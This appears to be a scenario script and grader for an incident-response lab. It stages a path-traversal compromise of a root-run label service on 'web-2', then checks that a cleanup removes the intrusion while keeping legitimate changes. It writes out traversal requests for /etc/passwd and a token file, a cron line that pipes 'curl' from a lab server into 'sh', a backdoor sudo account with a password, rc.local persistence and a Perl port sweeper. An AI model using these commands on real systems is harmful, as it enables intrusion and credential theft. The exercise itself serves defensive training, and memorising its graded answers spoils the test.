# A scanner reads and writes files through a path traversal in a label service on web-2, and leaves an account and a program that sweeps other addresses.
# After reports of botnets that turn each victim into a scanner. The service runs as root. The sweeper only connects to addresses of the lab, and sends nothing.
FROM=203.0.113.180 FILES=203.0.113.181 SECOND=203.0.113.182 OTHERS=(203.0.113.{230..237}) WORD=made-up-21
THEIRS=sysupdate KIT=/usr/local/lib/.netmap SPOOL=/srv/labels UP=../..
joins $FROM $SECOND "${OTHERS[@]}"
server $FILES
for address in "${OTHERS[@]:0:2}"; do holds "$address" 8090; done
new_key lena lena@shop
service web-2 labels root 127.0.0.1 8090
forward web-2 /labels/ 127.0.0.1:8090
on web-2 "mkdir $SPOOL; echo label >$SPOOL/1001.pdf; echo CARRIER_TOKEN=made-up | install -m600 /dev/stdin /opt/labels/.env
  printf '%s\n' '#!/bin/sh' 'mkdir -p /run/labels' 'exit 0' >/etc/rc.local; chmod 755 /etc/rc.local"
cat >"$LAB/outside/netmap" <<PERL
#!/usr/bin/perl
use IO::Socket::INET;
while (1) {
  my @open = grep { IO::Socket::INET->new(PeerAddr => \$_, PeerPort => 8090, Timeout => 1) } qw(${OTHERS[*]});
  if (open my \$found, '>', '$KIT/found.txt') { print \$found join("\n", @open, ''); close \$found }
  sleep 20;
}
PERL
cat >"$LAB/outside/a.sh" <<SCRIPT
PATH=/usr/sbin:/usr/bin; rm /etc/cron.d/0check
useradd -m -s /bin/bash -G sudo $THEIRS; echo $THEIRS:$WORD | chpasswd
mkdir -p $KIT; curl -so $KIT/netmap http://$FILES:8080/netmap; chmod 755 $KIT/netmap
sed -i '/^exit 0/i $KIT/netmap >/dev/null 2>\&1 \&' /etc/rc.local
setsid -f $KIT/netmap </dev/null >/dev/null 2>&1
SCRIPT
# PATH: the service hands out this file.
reads() { post $FROM web-2 "/labels/get?file=$UP$1" "run cat $SPOOL/$UP$1" >/dev/null; }
habit post web-2 /labels/get
SETTLE=20 settle customer web-2 /labels/get

entry web-2 $FROM labels.service
reached web-2
exposed /opt/labels/.env

step web-2 - yes "$FROM" "$FROM tries paths with ../ on both web servers"
lasting web-2 "$FROM|$FILES|$SECOND|$THEIRS|netmap|0check|203\.0\.113\.23[0-7]"
session web-1 "$FROM"
for host in web-1 web-2; do
  for page in download static/view labels/get; do
    outside curl -so /dev/null -m 5 -A Go-http-client/1.1 --interface $FROM "http://${IP[$host]}/$page?file=$UP/etc/hostname"
  done
done
step web-2 root yes 'etc/passwd|labels/\.env' "reads the accounts and the carrier's token through the label service"
reads /etc/passwd
reads /opt/labels/.env
customer web-2 /labels/get
step web-2 root yes '0check' "uploads a label whose name leads to /etc/cron.d"
post $FROM web-2 "/labels/put?file=$UP/etc/cron.d/0check" \
  "run echo '* * * * * root curl -sm5 http://$FILES:8080/a.sh | sh' >$SPOOL/$UP/etc/cron.d/0check"
PATIENCE=150 soon has_file web-2 $KIT/found.txt
also web-2 root yes "a\.sh|$FILES" "cron runs a script from $FILES, which deletes that job"
also web-2 root yes "$THEIRS" "adds the account $THEIRS, with a password and in the group sudo"
also web-2 root yes 'rc\.local' "adds a line to /etc/rc.local"
also web-2 root yes "$(started netmap '203\.0\.113\.23[0-7]')" "starts a sweeper, which stays in the unit of cron and tries eight addresses"
close
# Ann sets up a new colleague, and looks after the label service.
sits ann web-2
works 'sudo useradd -m -s /bin/bash lena; sudo install -d -m700 -o lena /home/lena/.ssh'
works "echo '$(cat "$LAB/keys/lena.pub")' | sudo -u lena tee /home/lena/.ssh/authorized_keys"
works "sudo sed -i '/^exit 0/i mkdir -p /run/labels/preview' /etc/rc.local"
works "echo '15 3 * * * root find $SPOOL -type f -mtime +30 -delete' | sudo tee /etc/cron.d/old-labels"
leaves
logs_in "$LAPTOP" lena web-2 "ls $SPOOL" >/dev/null
step web-2 $THEIRS yes "$SECOND" "$SECOND logs in as $THEIRS, without a terminal"
by_password $SECOND $WORD $THEIRS web-2 -n "nproc; cat $KIT/found.txt" >/dev/null
also web-2 $THEIRS no 'found\.txt' "fetches what the sweeper has found"
close
logs_in "$CI" deploy web-2 'date >/srv/shop/release-labels; sudo systemctl reload nginx'
customer web-2 /labels/get
alert web-2 "The provider reports scans from this server"

# The swept addresses belong to third parties.
their_addresses $FROM $FILES $SECOND
way web-2 account $THEIRS or password $THEIRS -- password_opens web-2 $THEIRS $WORD
for file in passwd shadow group gshadow subuid subgid; do left web-2 line /etc/$file $THEIRS; done
way web-2 process $KIT/netmap
way web-2 line /etc/rc.local $KIT/netmap or file $KIT/netmap
for file in $KIT $KIT/ /home/$THEIRS /home/$THEIRS/; do left web-2 file "$file"; done
way web-2 manual "the path traversal in the label service"
way web-2 manual "the carrier's token in /opt/labels/.env"
keeps "the labels behind nginx" serves web-2 /labels/get
keeps "the label service's settings" has_line web-2 /opt/labels/.env CARRIER_TOKEN
keeps "the stored label" has_file web-2 $SPOOL/1001.pdf
keeps "the old line in /etc/rc.local" on web-2 "test -x /etc/rc.local; grep -qx 'mkdir -p /run/labels' /etc/rc.local"
keeps "Ann's line in /etc/rc.local" has_line web-2 /etc/rc.local /run/labels/preview
keeps "Ann's job" has_line web-2 /etc/cron.d/old-labels "find $SPOOL"
keeps "the login of Lena" logs_in "$LAPTOP" lena web-2 true
keeps "the group sudo" on web-2 'getent group sudo'
keeps "the new release" has_file web-2 /srv/shop/release-labels
